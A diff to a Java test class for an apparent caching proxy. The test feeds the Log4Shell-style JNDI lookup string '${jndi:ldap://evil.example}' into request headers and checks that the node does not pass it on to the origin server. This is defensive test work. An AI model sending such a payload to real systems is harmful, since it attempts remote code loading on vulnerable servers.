@@ -168,8 +168,11 @@ class ClientHeadersTest {
     @ParameterizedTest
     @ValueSource(strings = {"Origin", "Content-Type"})
     void theNodeSendsNoExploitInItsOwnName(String name) throws IOException {
+        answer = _ -> ok(GUESSED, "");
+        rig.get("/a.js");
         rig.get("/a.js", name, "${jndi:ldap://evil.example}");
-        assertThat(origin.requests().getFirst().field(name)).isNull();
+        assertThat(origin.requests().get(1).field("User-Agent")).contains("NeuroCache");
+        assertThat(origin.requests().get(1).field(name)).isNull();
     }
 
     @Test
